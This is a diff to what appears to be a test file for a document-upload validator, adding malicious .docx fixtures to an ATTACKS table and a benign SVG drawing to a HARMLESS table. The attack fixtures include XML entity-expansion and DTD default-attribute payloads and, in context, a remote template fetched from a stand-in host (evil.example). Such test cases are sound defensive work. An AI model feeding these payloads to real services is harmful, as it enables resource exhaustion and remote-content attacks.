@@ -42,6 +42,14 @@ ATTACKS = {
         "minutes.docx",
         docx(parts={f"word/{number}.txt": "" for number in range(uploads.MOST_PARTS)}),
     ),
+    "entities, which make a short text long": (
+        "minutes.docx",
+        docx(parts={"word/text.dat": '<!DOCTYPE w [<!ENTITY a "<p/><p/>">]><w>&a;&a;</w>'}),
+    ),
+    "default attributes, which do the same": (
+        "minutes.docx",
+        docx(parts={"word/a.xml": '<!DOCTYPE w [<!ATTLIST p a CDATA "1" b CDATA "2">]><w><p/><p/></w>'}),
+    ),
     "a remote template": ("minutes.docx", docx(relation=relation("attachedTemplate", "https://evil.example/a.dotm"))),
     "a template on another computer": (
         "minutes.docx",
@@ -117,6 +125,10 @@ HARMLESS = {
     "an OpenDocument file with a link and a picture": (
         "minutes.odt",
         open_document('<text:a xlink:href="https://www.gov.uk/"/><draw:image xlink:href="Pictures/1.png"/>'),
+    ),
+    "a drawing that names its type": (
+        "minutes.odt",
+        odt({"Pictures/1.svg": '<!DOCTYPE svg PUBLIC "-//W3C//DTD SVG 1.1//EN" "svg11.dtd"><svg/>'}),
     ),
     "an OpenDocument sum": ("sums.ods", ods("of:=SUM([.A1:.A3])")),
     "a CSV file with formulas, minus signs and lines": (
